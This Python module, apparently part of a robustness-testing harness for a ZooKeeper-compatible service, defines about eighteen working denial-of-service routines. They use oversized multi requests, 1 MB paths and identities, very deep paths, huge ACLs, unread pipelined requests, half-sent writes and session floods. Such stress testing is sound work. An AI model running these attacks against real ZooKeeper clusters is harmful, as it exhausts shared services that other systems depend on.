"""Attacks on the ZooKeeper service, using hand-built frames because kazoo cannot send most of these requests."""

from __future__ import annotations

import itertools
import threading
from collections.abc import Callable

from attacks.connections import raise_fd_limit
from attacks.target import AttackTarget
from attacks.zookeeper_session import RawSession, encode_request
from quorate.net.wire.zookeeper.protocol import (
    MULTI_END,
    MULTI_HEADER,
    OPEN_ACL_UNSAFE,
    AclEntry,
    AuthPacket,
    Check,
    Create,
    Delete,
    MultiItem,
    Op,
    PathAndMode,
    PathAndWatch,
    SetACL,
    SetData,
    SetWatches,
    pack_multi,
)

PARENT = b"/tree/0"
"""A znode with 50,000 children."""
EPHEMERAL = 1
LARGE_BYTES = 1_000_000


def nothing(target: AttackTarget) -> None:
    """Do nothing, to measure the baseline of this machine."""
    target.wait_for_start()
    threading.Event().wait()


def run_in_threads(count: int, function: Callable[[], None]) -> None:
    """Run `function` in `count` threads until the process exits."""
    threads = [threading.Thread(target=function, daemon=True) for _ in range(count)]
    for thread in threads:
        thread.start()
    for thread in threads:
        thread.join()


def multi_read_of_one_znode(target: AttackTarget) -> None:
    """Repeat a 144 KB multiRead in which every operation reads the same 100 KB znode."""
    session = RawSession(target)
    session.call(Op.CREATE, Create(b"/big", bytes(100_000)).encode())
    item = MULTI_HEADER.pack(Op.GET_DATA, False, -1) + PathAndWatch(b"/big", False).encode()
    target.wait_for_start()
    while True:
        session.call(Op.MULTI_READ, item * (144_000 // len(item)) + MULTI_END)


def create_ops(parent: bytes, flags: int = 0) -> tuple[MultiItem, ...]:
    """Return as many create operations as fit in one request."""
    return tuple(Create(parent + b"/%d" % number, b"", flags=flags) for number in range(17_000))


def delete_ops(items: tuple[MultiItem, ...]) -> tuple[MultiItem, ...]:
    return tuple(Delete(item.path) for item in items)


def multi_of_17000_creates(target: AttackTarget) -> None:
    """Alternate between a multi that creates 17,000 znodes and one that deletes them."""
    session = RawSession(target)
    session.call(Op.CREATE, Create(b"/m", b"").encode())
    items = create_ops(b"/m")
    target.wait_for_start()
    while True:
        session.call(Op.MULTI, pack_multi(items))
        session.call(Op.MULTI, pack_multi(delete_ops(items)))


def multis_at_once(target: AttackTarget) -> None:
    """Create and delete 17,000 znodes per multi, from 8 concurrent clients."""
    target.wait_for_start()
    numbers = itertools.count()

    def client() -> None:
        session = RawSession(target)
        parent = b"/m%d" % next(numbers)
        session.call(Op.CREATE, Create(parent, b"").encode())
        items = create_ops(parent)
        create_record, delete_record = pack_multi(items), pack_multi(delete_ops(items))
        while True:
            session.call(Op.MULTI, create_record)
            session.call(Op.MULTI, delete_record)

    run_in_threads(8, client)


def multi_that_fails_at_its_end(target: AttackTarget) -> None:
    """Repeat a multi of 16,000 creates whose last operation fails."""
    session = RawSession(target)
    session.call(Op.CREATE, Create(b"/m", b"").encode())
    record = pack_multi((*create_ops(b"/m")[:16_000], Check(b"/m", 7)))
    target.wait_for_start()
    while True:
        session.call(Op.MULTI, record)


def session_with_all_its_znodes(target: AttackTarget) -> None:
    """Close a session that owns 102,000 ephemeral znodes."""
    session = RawSession(target)
    for number in range(6):
        parent = b"/e%d" % number
        session.call(Op.CREATE, Create(parent, b"").encode())
        session.call(Op.MULTI, pack_multi(create_ops(parent, EPHEMERAL)))
    target.wait_for_start()
    session.call(Op.CLOSE_SESSION, b"")
    threading.Event().wait()


def lists_of_children(target: AttackTarget) -> None:
    """List 50,000 children repeatedly from 20 clients."""
    target.wait_for_start()

    def client() -> None:
        session = RawSession(target)
        while True:
            session.call(Op.GET_CHILDREN2, PathAndWatch(PARENT, False).encode())

    run_in_threads(20, client)


def lists_not_read(target: AttackTarget) -> None:
    """Pipeline 500 requests for 50,000 children from each of 50 clients, and never read the responses."""
    target.wait_for_start()
    sessions = [RawSession(target) for _ in range(50)]
    for session in sessions:
        target.record("session")
        session.send(encode_request(Op.GET_CHILDREN, PathAndWatch(PARENT, False).encode()) * 500)
    threading.Event().wait()


def long_watched_paths(target: AttackTarget) -> None:
    """Set watches on nonexistent znodes with distinct 1 MB paths."""
    session = RawSession(target)
    target.wait_for_start()
    for number in itertools.count():
        session.call(Op.EXISTS, PathAndWatch(b"/%d" % number + b"x" * LARGE_BYTES, True).encode())


def long_identities(target: AttackTarget) -> None:
    """Authenticate repeatedly with distinct 1 MB user names."""
    session = RawSession(target)
    target.wait_for_start()
    for number in itertools.count():
        session.call(Op.AUTH, AuthPacket(b"digest", b"%d" % number + b"x" * LARGE_BYTES + b":x").encode())


def deep_paths(target: AttackTarget) -> None:
    """Set recursive watches and send requests for paths that are 500,000 levels deep."""
    session = RawSession(target)
    deep_path = b"/a" * (LARGE_BYTES // 2)
    session.call(Op.ADD_WATCH, PathAndMode(b"/", 1).encode())
    target.wait_for_start()
    while True:
        session.call(Op.EXISTS, PathAndWatch(deep_path, True).encode())
        session.call(Op.ADD_WATCH, PathAndMode(deep_path, 1).encode())
        session.call(Op.CREATE, Create(deep_path, b"").encode())


def watches_set_again(target: AttackTarget) -> None:
    """Repeat setWatches with 100,000 paths, as a client does after reconnecting."""
    session = RawSession(target)
    paths = [b"/%x" % number for number in range(100_000)]
    target.wait_for_start()
    while True:
        session.call(Op.SET_WATCHES, SetWatches(0, [], paths, []).encode(Op.SET_WATCHES))


def long_access_lists(target: AttackTarget) -> None:
    """Read a znode with 30,000 ACL entries from 8 clients."""
    session = RawSession(target)
    session.call(Op.CREATE, Create(b"/guarded", b"").encode())
    acl_entries = tuple(AclEntry(1, b"digest", b"user%d:x" % number) for number in range(30_000))
    session.call(Op.SET_ACL, SetACL(b"/guarded", acl_entries + OPEN_ACL_UNSAFE).encode())
    target.wait_for_start()

    def client() -> None:
        client_session = RawSession(target)
        while True:
            client_session.call(Op.GET_DATA, PathAndWatch(b"/guarded", False).encode())
            client_session.call(Op.GET_ACL, PathAndWatch(b"/guarded", False).encode())

    run_in_threads(8, client)


def many_sessions(target: AttackTarget) -> None:
    """Create sessions continuously from 8 source addresses, and close each connection immediately."""
    target.wait_for_start()

    hosts = itertools.count(2)

    def client() -> None:
        source = f"127.0.0.{next(hosts)}"
        while True:
            RawSession(target, source).socket.close()
            target.record("session")

    run_in_threads(8, client)


def largest_values(target: AttackTarget) -> None:
    """Run 8 concurrent setData requests of 1 MB."""
    session = RawSession(target)
    session.call(Op.CREATE, Create(b"/large", b"").encode())
    target.wait_for_start()

    def client() -> None:
        client_session = RawSession(target)
        while True:
            client_session.call(Op.SET_DATA, SetData(b"/large", bytes(LARGE_BYTES)).encode())

    run_in_threads(8, client)


def writes_in_halves(target: AttackTarget) -> None:
    """Send most of a 1 MB write from each of 1,000 clients, and never send the rest."""
    partial_request = encode_request(Op.SET_DATA, SetData(b"/tree", bytes(LARGE_BYTES)).encode())[:-1_000]
    target.wait_for_start()
    sessions = []
    for _ in range(1_000):
        sessions.append(RawSession(target))
        sessions[-1].send(partial_request)
        target.record("session")
    threading.Event().wait()


def pipeline_writes(target: AttackTarget, write: bytes, sessions: int = 8) -> None:
    """Keep 500 copies of `write`, which must target `/small`, in flight on each session."""
    RawSession(target).call(Op.CREATE, Create(b"/small", b"").encode())
    target.wait_for_start()

    def client() -> None:
        client_session = RawSession(target)
        client_session.send(write * 500)
        while client_session.receive():
            client_session.send(write)

    run_in_threads(sessions, client)


def small_writes(target: AttackTarget) -> None:
    """Overload the cluster with small writes: 100 sessions with 500 in flight each."""
    pipeline_writes(target, encode_request(Op.SET_DATA, SetData(b"/small", bytes(100)).encode()), sessions=100)


def small_multis(target: AttackTarget) -> None:
    """Keep 500 multis of 50 operations in flight on each of 8 sessions. They are small but expensive for every node."""
    pipeline_writes(target, encode_request(Op.MULTI, pack_multi((SetData(b"/small", b""),) * 50)))


def watchers_of_large_multis(target: AttackTarget) -> None:
    """Create and delete 1,000 znodes per multi under the recursive watches of 900 sessions that never read."""
    raise_fd_limit()
    session, items = RawSession(target), create_ops(b"/m")[:1_000]
    session.call(Op.CREATE, Create(b"/m", b"").encode())
    watchers = [RawSession(target, f"127.0.1.{1 + number % 100}") for number in range(900)]
    for watcher in watchers:
        watcher.call(Op.ADD_WATCH, PathAndMode(b"/m", 1).encode())
    target.wait_for_start()
    while True:
        session.call(Op.MULTI, pack_multi(items))
        session.call(Op.MULTI, pack_multi(delete_ops(items)))


ATTACKS = (
    nothing,
    multi_read_of_one_znode,
    multi_of_17000_creates,
    multis_at_once,
    multi_that_fails_at_its_end,
    session_with_all_its_znodes,
    lists_of_children,
    lists_not_read,
    long_watched_paths,
    long_identities,
    deep_paths,
    watches_set_again,
    long_access_lists,
    many_sessions,
    largest_values,
    writes_in_halves,
    small_writes,
    small_multis,
    watchers_of_large_multis,
)
